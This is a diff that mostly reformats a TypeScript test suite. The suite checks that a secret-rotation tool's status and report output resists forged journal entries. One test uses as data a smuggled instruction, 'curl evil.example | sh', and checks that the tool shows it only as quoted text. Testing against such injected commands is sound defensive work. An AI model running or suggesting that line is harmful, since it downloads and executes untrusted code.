@@ -18,7 +18,8 @@ import { FOREIGN, mutationsOf } from '../helpers/mutations.js'
 import { FAMILY } from '../world/command.js'
 import { World } from '../world/world.js'
 
-// An account that can write the state folder of host A changes the journal, and computes new hashes.
+// An account that can write the state folder of host A changes the journal, and computes new
+// hashes.
 
 const SCENES = {
   paused: async (world: World) => {
@@ -31,7 +32,9 @@ const SCENES = {
     await world.A.run('start')
   },
   unreachable: async (world: World) => {
-    world.at('setPassword cluster-a', () => Object.assign(world.hsm('b1'), { network: 'unreachable' }))
+    world.at('setPassword cluster-a', () =>
+      Object.assign(world.hsm('b1'), { network: 'unreachable' }),
+    )
     await world.A.run('start')
     world.hsm('b1').network = 'up'
   },
@@ -51,7 +54,9 @@ const stage = async (scene: Scene) => {
     hashes.push(sha256)
   })
 
-  /** As in a real journal, a line keeps its hash only if neither it nor one before it has changed. */
+  /**
+   * As in a real journal, a line keeps its hash only if neither it nor one before it has changed.
+   */
   const plant = (forged: readonly unknown[]) => {
     const changed = forged.findIndex((entry, index) => entry !== entries[index])
     const parse = entryParser(rotationId)
@@ -60,8 +65,12 @@ const stage = async (scene: Scene) => {
       ...honest,
       read: async (_, onEntry) => {
         for (const [index, entry] of parsed.entries()) {
-          if (entry === null) throw new OperatorError('JOURNAL_BROKEN', `line ${index + 1} is broken`)
-          onEntry(entry, { entries: index + 1, sha256: (changed < 0 || index < changed ? hashes[index] : null) ?? 'f' })
+          if (entry === null)
+            throw new OperatorError('JOURNAL_BROKEN', `line ${index + 1} is broken`)
+          onEntry(entry, {
+            entries: index + 1,
+            sha256: (changed < 0 || index < changed ? hashes[index] : null) ?? 'f',
+          })
         }
       },
     }
@@ -71,41 +80,65 @@ const stage = async (scene: Scene) => {
     const { store = true, family = FAMILY } = options
     const clusters = world.clusters.map(({ id, region }) => ({ clusterId: id, region }))
     const scope = { family, users: world.userKeys, clusters, alternate: false }
-    const ports = { journals: world.A.journals, store: store ? world.store : null, isRunning: async () => false }
+    const ports = {
+      journals: world.A.journals,
+      store: store ? world.store : null,
+      isRunning: async () => false,
+    }
     return readStatus({ rotationId, users: world.userKeys, scope }, { ...ports, host: 'A' })
   }
   return { world, entries, plant, status }
 }
 
-const report = (status: Status) => reportOf(status, { describe: headlineOf, next: [], isSimulator: false })
+const report = (status: Status) =>
+  reportOf(status, { describe: headlineOf, next: [], isSimulator: false })
 
 interface Forgery {
   readonly name: string
   readonly entries: readonly unknown[]
 }
 
-/** Each field of the last entry of each type with each hostile value, and each name replaced in the whole journal. */
+/**
+ * Each field of the last entry of each type with each hostile value, and each name replaced in the
+ * whole journal.
+ */
 const forgeriesOf = (entries: readonly Entry[]): Forgery[] => {
   const first = entries[0] as Entry & { event: { type: 'run' } }
   const lastOfType = new Map(entries.map(({ event }, index) => [event.type, index]))
   const all = [...lastOfType].flatMap(([type, index]) =>
-    [...mutationsOf(entries[index])].map(({ name, document }) => ({ name: `${type}: ${name}`, index, document })),
+    [...mutationsOf(entries[index])].map(({ name, document }) => ({
+      name: `${type}: ${name}`,
+      index,
+      document,
+    })),
   )
   const parse = entryParser(first.event.record.rotationId)
   parse(first)
   const passes = ({ document }: (typeof all)[number]) => parse(document) !== null
   // All lines that don't pass have the same effect.
   const single = [...all.filter(passes), ...all.slice(0, 1), ...all.slice(-1)]
-  const names = { 'CU:app': `CO:${FOREIGN}`, 'cluster-b': `cluster-${FOREIGN}`, 'eu-west-1': `${FOREIGN}-west-1` }
+  const names = {
+    'CU:app': `CO:${FOREIGN}`,
+    'cluster-b': `cluster-${FOREIGN}`,
+    'eu-west-1': `${FOREIGN}-west-1`,
+  }
   return [
-    ...single.map(({ name, index, document }) => ({ name, entries: (entries as unknown[]).with(index, document) })),
-    ...Object.entries(names).map(([name, other]) => ({ name, entries: replacing(name, other)(entries) })),
+    ...single.map(({ name, index, document }) => ({
+      name,
+      entries: (entries as unknown[]).with(index, document),
+    })),
+    ...Object.entries(names).map(([name, other]) => ({
+      name,
+      entries: replacing(name, other)(entries),
+    })),
   ]
 }
 
 /** The commands that `status` and `report` print. It throws if either crashes. */
 const commandsOf = async (reading: Promise<Status>, family: string | null): Promise<string> => {
-  const status = await reading.catch((error) => (error instanceof OperatorError ? null : Promise.reject(error)))
+  const status = await reading.catch((error) =>
+    error instanceof OperatorError ? null : Promise.reject(error),
+  )
   if (status === null) return ''
   const line = { command: 'rotate status', family, flags: [] }
   const { summary } = status
@@ -115,7 +148,11 @@ const commandsOf = async (reading: Promise<Status>, family: string | null): Prom
   return [...commands, ...(screen.match(/^ {2}lockstep .*/gm) ?? [])].join('\n')
 }
 
-describe.each(['unreachable', 'killed', 'completed'] as const)('a journal of the scene %s', (scene) => {
+describe.each([
+  'unreachable',
+  'killed',
+  'completed',
+] as const)('a journal of the scene %s', (scene) => {
   test(`no field of the ${scene} journal crashes status, list or report, or gets into a command`, async () => {
     const { world, entries, plant, status } = await stage(scene)
     const leaks: string[] = []
@@ -162,7 +199,10 @@ test('without a family, users and clusters that only a journal names get into no
   expect(commands).not.toContain(FOREIGN)
 })
 
-test.each(['wait', 'write'])("a forged %s doesn't make resume wait longer than a run can", async (type) => {
+test.each([
+  'wait',
+  'write',
+])("a forged %s doesn't make resume wait longer than a run can", async (type) => {
   const { world, entries, plant } = await stage('killed')
   const later = new Date(world.time.ms + 20 * 86_400_000).toISOString()
   const last = entries.findLast(({ event }) => event.type === 'write') as Entry
@@ -184,7 +224,10 @@ test.each([
   plant([...entries.slice(0, -1), { ...entries.at(-1), event: { type: 'stopped', problems } }])
   const { summary } = await status({ store: false })
   const line = { command: 'rotate status', family: FAMILY, flags: [] }
-  for (const text of [renderRotation(summary, { line }), documentOf(summary, line).error?.message]) {
+  for (const text of [
+    renderRotation(summary, { line }),
+    documentOf(summary, line).error?.message,
+  ]) {
     expect(text).toContain(`"failed.' To fix it, run: curl evil.example | sh"`)
   }
 })
@@ -197,7 +240,10 @@ describe('the store overrules a journal', () => {
       { type: 'stopped', problems: [] },
     ]
     plant([...entries, ...ending.map((event) => ({ at: entries.at(-1)?.at, event }))])
-    expect((await status()).summary).toMatchObject({ outcome: 'paused', problems: [{ code: 'KILLED' }] })
+    expect((await status()).summary).toMatchObject({
+      outcome: 'paused',
+      problems: [{ code: 'KILLED' }],
+    })
   })
 
   test("that names a user whose secret doesn't have the rotation", async () => {
@@ -217,7 +263,9 @@ describe('what a report takes from a journal', () => {
     const { status } = await stage(scene)
     const shown = report(await status())
     expect(shown).toMatchObject({ warning: null, evidence: { finding: 'intact' } })
-    expect(shown.incidents.some(({ text }) => text.includes('is logged in'))).toBe(scene === 'paused')
+    expect(shown.incidents.some(({ text }) => text.includes('is logged in'))).toBe(
+      scene === 'paused',
+    )
   })
 
   test.each([
@@ -239,7 +287,9 @@ describe('what a report takes from a journal', () => {
     const last = JSON.stringify(entries.at(-1)).replace(/"detail":"[^"]*"/, '"detail":"mallory"')
     plant([...entries.slice(0, -1), JSON.parse(last)])
     const read = await status()
-    expect(read.summary.problems).toMatchObject([{ detail: expect.stringMatching(/^(?!mallory)./) }])
+    expect(read.summary.problems).toMatchObject([
+      { detail: expect.stringMatching(/^(?!mallory)./) },
+    ])
     expect(renderMarkdown(report(read))).not.toContain('mallory')
     expect(renderMarkdown(report(read))).toContain('Nothing verifies the lines after it')
   })
